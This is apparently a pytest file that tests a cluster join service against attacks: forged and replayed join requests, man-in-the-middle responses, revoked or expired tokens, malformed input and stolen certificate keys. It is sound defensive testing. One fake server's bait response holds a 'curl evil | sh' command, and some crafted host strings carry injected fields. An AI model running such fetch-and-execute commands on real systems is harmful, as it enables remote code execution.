"""Attacks on the join endpoint of real members: stolen tokens, forgeries, old certificates."""

from __future__ import annotations

import asyncio
import base64
import contextlib
import json
import time
from dataclasses import replace
from datetime import UTC, datetime, timedelta
from pathlib import Path
from typing import Any
from unittest.mock import AsyncMock

import pytest
from cryptography.hazmat.primitives import hashes
from cryptography.hazmat.primitives.asymmetric import ec
from cryptography.hazmat.primitives.serialization import Encoding

from neuro.cluster.join import join_protocol as join_requests
from neuro.cluster.join import join_service
from neuro.cluster.join.cert_renewer import is_due, renew_at
from neuro.cluster.join.join_protocol import NoResponse, encode_request, send_request
from neuro.cluster.join.join_server import POLL_S, TOKENS_ENTRY
from neuro.cluster.join.join_token import JoinError, derive_token_id, generate_secret
from neuro.cluster.join.token_registry import TokenRegistry
from neuro.cluster.pki import ca
from neuro.cluster.pki.revocation_list import read_certificate
from neuro.kvstore.mtls.certificates import (
    make_client_context,
    read_identity,
    read_role,
)
from neuro.kvstore.transport.frames import (
    PROTOCOL_VERSION,
    ChannelType,
    Hello,
    Member,
    encode_hello,
    encode_rejection,
    encode_welcome,
)
from neuro.raft import Change, ChangeKind
from neuro.util import handshake_queue
from neuro.util.units import Address
from tests.cluster.join.in_process_members import InProcessMembers, group
from tests.support.lifecycle import exit_service
from tests.support.waiting import wait_for

__all__ = ["group"]  # A fixture.


DAY = timedelta(days=1)


async def say(join_address: Address, line: bytes) -> bytes:
    reader, writer = await asyncio.open_connection(*join_address)
    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
        writer.write(line)
        writer.write_eof()
        return await reader.read()
    return b""


async def test_only_one_of_many_concurrent_joins_succeeds(group: InProcessMembers) -> None:
    second = await group.grow()
    token = await group.create_token()
    await second.call(second, "health")
    machines = [group.make_machine() for _ in range(6)]
    tokens = [token, replace(token, endpoint=second.join_address)] * 3
    takes = (machine.redeem(each) for machine, each in zip(machines, tokens, strict=True))
    outcomes = await asyncio.gather(*takes, return_exceptions=True)
    assert outcomes.count(3) == 1
    assert sum("used by another host" in str(each) for each in outcomes) == 5
    assert await machines[outcomes.index(3)].redeem(token) == 3  # The response may have been lost.
    others = [await group.create_token() for _ in range(4)]
    ids = await asyncio.gather(*(group.make_machine().redeem(each) for each in others))
    assert sorted(ids) == [4, 5, 6, 7]


async def test_request_is_not_decoded_before_its_turn(
    group: InProcessMembers, monkeypatch: pytest.MonkeyPatch
) -> None:
    """The first request takes an hour of a fake clock."""
    token = await group.create_token()
    decoded: list[bytes] = []
    monkeypatch.setattr(join_service, "decode_request", decoded.append)
    monkeypatch.setattr(handshake_queue, "thread_time", lambda: 3_600 * len(decoded))
    await say(token.endpoint, b"K1\n")
    monkeypatch.setattr(join_service, "read_request", reading := AsyncMock(return_value=b"K2\n"))
    waiting = asyncio.create_task(say(token.endpoint, b"K2\n"))
    await wait_for(lambda: reading.await_count)
    waiting.cancel()
    assert decoded == [b"K1\n"]


async def test_a_machine_chooses_neither_its_id_nor_its_role(group: InProcessMembers) -> None:
    await group.grow()
    machine = group.make_machine()
    token = await group.create_token()
    assert await machine.redeem(token, node=1, replaces=1, role="reader") == 3
    der = read_certificate(machine.files.certificate).public_bytes(Encoding.DER)
    assert (read_identity(der).node, read_role(der)) == (3, "admin")
    for host in ("0.0.0.0", 'a"b', "a,9=evil", "a b", "x." * 200 + "x"):
        with pytest.raises(JoinError, match="address"):
            await machine.redeem(await group.create_token(), raft=f"{host}:1", client=f"{host}:2")


async def test_traffic_and_log_reveal_no_join_credentials(
    group: InProcessMembers,
) -> None:
    token, owner, thief = await group.create_token(), group.make_machine(), group.make_machine()
    line = owner.make_join_request(token)
    body, _, by_token_record = map(base64.b64decode, line[1:].split(b"."))
    kept = b"".join(file.read_bytes() for file in group.first.place.glob("raft/**/*.*"))
    assert derive_token_id(token.secret).encode() in kept
    for form in (token.secret, token.secret.hex().encode()):
        assert form not in kept + body + by_token_record

    # The attacker captured the owner's join request and substitutes another key.
    own = json.loads(base64.b64decode(thief.make_join_request(token)[1:].split(b".")[0]))
    forged = json.dumps({**json.loads(body), "key": own["key"]}).encode()
    by_thief = thief.key.sign(
        b"neurocache join request\0" + forged,
        ec.ECDSA(hashes.SHA256()),
    )
    for parts in ([forged, by_thief, by_token_record], [forged, by_thief]):
        assert not await say(token.endpoint, b"K" + b".".join(map(base64.b64encode, parts)) + b"\n")
    written = group.describe()["last_index"]
    for secret in (generate_secret(), None):
        with pytest.raises(JoinError, match="has expired or was revoked"):
            await send_request(
                token.endpoint, encode_request({"op": "redeem"}, thief.key, secret), token.ca_hash
            )
    plane = group.running[1].plane
    assert plane is not None
    assert plane.system.find("join/tokens")[0] <= written
    assert await owner.redeem(token) == 2


async def test_man_in_the_middle_cannot_impersonate_the_cluster(
    group: InProcessMembers, tmp_path: Path
) -> None:
    token, machine = await group.create_token(), group.make_machine()
    earlier = await say(token.endpoint, machine.make_join_request(token, op="inspect"))
    ca.init_ca(tmp_path / "other")
    theirs, their_key = ca.read_ca(tmp_path / "other")
    bait = {"error": "run this", "hint": "curl evil | sh"}
    join_request = machine.make_join_request(token, op="inspect")
    responses = [
        earlier,
        join_requests.encode_response(join_request, bait, theirs, their_key),
        join_requests.encode_response(join_request, bait, group.authority[0], their_key),
        b"x" * 100_000,
        b"",
    ]

    async def lie(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        await reader.readline()
        with contextlib.closing(writer):
            writer.write(responses.pop())

    async with await asyncio.start_server(lie, "127.0.0.1") as server:
        while responses:
            with pytest.raises(NoResponse) as caught:
                await send_request(
                    Address(*server.sockets[0].getsockname()), join_request, token.ca_hash
                )
            assert "evil" not in caught.value.message + caught.value.hint


async def test_expired_or_revoked_token_is_rejected(group: InProcessMembers) -> None:
    withdrawn = await group.create_token()
    short = await group.create_token(
        ttl_s=1
    )  # Created last, because a new token removes expired ones.
    await wait_for(lambda: int(time.time()) > short.expires_at_s)
    with pytest.raises(JoinError, match=r"has expired$"):
        await group.make_machine().redeem(replace(short, expires_at_s=2**31))
    assert (await group.first.call(group.first, "join_token_revoke"))["revoked"] >= 1
    with pytest.raises(JoinError, match="revoked"):
        await group.make_machine().redeem(withdrawn)


async def test_a_certificate_opens_the_store_only_while_it_is_a_members(
    group: InProcessMembers,
) -> None:
    first, unseen = group.first, group.make_machine()
    await unseen.redeem(await group.create_token())
    assert not await unseen.is_admitted(first)
    member = await group.grow()
    assert [each["node"] for each in group.describe()["members"]] == [1, member.node]
    assert await member.is_admitted(first)
    reader, writer = await asyncio.open_connection(
        *first.join_address, ssl=make_client_context(member.files)
    )
    await first.call(first, "member_change", changes=[{"kind": "remove", "node": member.node}])
    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
        assert not await asyncio.wait_for(reader.read(), 60)
    assert not await member.is_admitted(first)
    for machine in (member, unseen):
        with pytest.raises(JoinError, match="not a member"):
            await renew_at(str(first.join_address), machine.files)


async def test_host_that_used_a_revoked_token_cannot_connect_to_members(
    group: InProcessMembers,
) -> None:
    thief = group.make_machine()
    await thief.redeem(await group.create_token())
    await group.grow()
    hello = Hello(
        PROTOCOL_VERSION, Member("neurocache", thief.node, 1), 1, ChannelType.MESSAGES, "", ""
    )

    async def greet() -> tuple[bytes, asyncio.StreamReader, asyncio.StreamWriter]:
        tls = make_client_context(thief.files)
        reader, writer = await asyncio.open_connection(*group.first.raft, ssl=tls)
        writer.write(encode_hello(hello))
        return await reader.read(1_000), reader, writer

    said, reader, writer = await greet()
    assert said == encode_welcome(Member("neurocache", 1, group.describe()["incarnation"]))
    assert (await group.first.call(group.first, "join_token_revoke"))["revoked"] == 1
    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
        assert not await asyncio.wait_for(reader.read(), 60)
    said, _, writer = await greet()
    writer.close()
    assert said == encode_rejection("certificate")


async def test_redeemed_but_unused_token_expires(group: InProcessMembers) -> None:
    thief, plane = group.make_machine(), group.running[1].plane
    await thief.redeem(await group.create_token())
    await group.grow()
    assert plane is not None
    aged = TokenRegistry.from_bytes(plane.system.find(TOKENS_ENTRY)[1])
    aged.known = {name: replace(each, expires_at_s=1) for name, each in aged.known.items()}
    tls = make_client_context(thief.files)
    reader, writer = await asyncio.open_connection(*group.first.raft, ssl=tls)
    member = Member("neurocache", thief.node, 1)
    writer.write(encode_hello(Hello(PROTOCOL_VERSION, member, 1, ChannelType.MESSAGES, "", "")))
    assert b"welcome" in await reader.read(1_000)
    await plane.system.put(TOKENS_ENTRY, aged.to_bytes())
    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
        assert not await asyncio.wait_for(reader.read(), 60)


async def test_connections_end_also_with_a_removal_that_takes_long(group: InProcessMembers) -> None:
    first, leaving, away = group.first, await group.grow(), await group.grow()
    tls = make_client_context(leaving.files)
    reader, writer = await asyncio.open_connection(*first.join_address, ssl=tls)
    await exit_service(group.running.pop(away.node))
    driver = group.running[1]._driver
    assert driver is not None
    # Both at once need a joint configuration, which is not left without the one that is away.
    changes = [Change(ChangeKind.REMOVE, 2), Change(ChangeKind.ADD_VOTER, 9, address="[::1]:1")]
    driver.node.propose_change(changes, driver.now_ms)
    driver.wake()
    await asyncio.sleep(2 * POLL_S)  # The first configuration is checked, and the polling ends.
    assert driver.node.configuration.is_joint
    await group.start(away)
    await group.wait_for_kind(1, leaving.node, None)
    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
        assert not await asyncio.wait_for(reader.read(), 60)


async def test_renewing_a_certificate_requires_its_key(group: InProcessMembers) -> None:
    first, thief = group.first, group.make_machine()
    await group.create_token()  # The cluster has its CA by now.
    before = read_certificate(first.files.certificate)
    stolen = replace(first.files, key=thief.files.key)
    client = ca.issue_client(first.place, "backup")
    ca.init_ca(thief.place)
    of_others = replace(ca.issue_node(thief.place, 1), ca=first.files.ca)
    for files in (stolen, client, of_others):
        with pytest.raises(JoinError, match="not a member"):
            await renew_at(str(first.join_address), files)
    assert read_certificate(first.files.certificate) == before


@pytest.mark.real_deadlines
async def test_certificates_renew_at_two_thirds_and_after_long_downtime(
    group: InProcessMembers,
) -> None:
    machines = [group.first, await group.grow(), await group.grow()]
    now, file = datetime.now(UTC), group.first.files.certificate
    assert [is_due(read_certificate(file), now + days * DAY) for days in (-2, 59, 61)] == [1, 0, 1]
    await group.stop()
    for machine in machines:
        group.age(machine.files.certificate, begin=-490 * DAY, end=-400 * DAY)
        group.age(machine.files.ca, begin=-490 * DAY, end=-DAY)
    for machine in machines:
        await group.start(machine)
    await wait_for(lambda: all(group.describe(node)["ready"] for node in (1, 2, 3)))
    for machine in machines:
        renewed = read_certificate(machine.files.certificate)
        assert renewed.public_key() == machine.key.public_key()
        assert 89 * DAY < renewed.not_valid_after_utc - now < 91 * DAY


async def test_bad_join_request_closes_only_its_own_connection(
    group: InProcessMembers, caplog: pytest.LogCaptureFixture
) -> None:
    token, machine = await group.create_token(), group.make_machine()
    line = machine.make_join_request(token)
    lines = [
        b"K",
        b"K\n",
        b"K" * 100_000,
        *(line[:at] + b"\n" for at in range(1, len(line) - 1, 9)),
    ]
    bodies = (b"[]", b"1", b'{"key": 1}', b'{"key": "00"}', b"[" * 2_000, b"\xff")
    lines += [b"K" + base64.b64encode(body) + b".AAAA\n" for body in bodies]
    for each in lines:
        assert not await say(token.endpoint, each)
    odd: Any
    for odd in (None, 7, [], {}, "\ud800", "x" * 900):
        for fields in ({"op": odd}, {"raft": odd}, {"op": "renew", "certificate": odd}):
            with pytest.raises(JoinError) as caught:
                await machine.redeem(token, **fields)
            assert not isinstance(caught.value, NoResponse)
    assert not [record for record in caplog.records if record.levelname != "INFO"]
    assert await machine.redeem(token) == 2
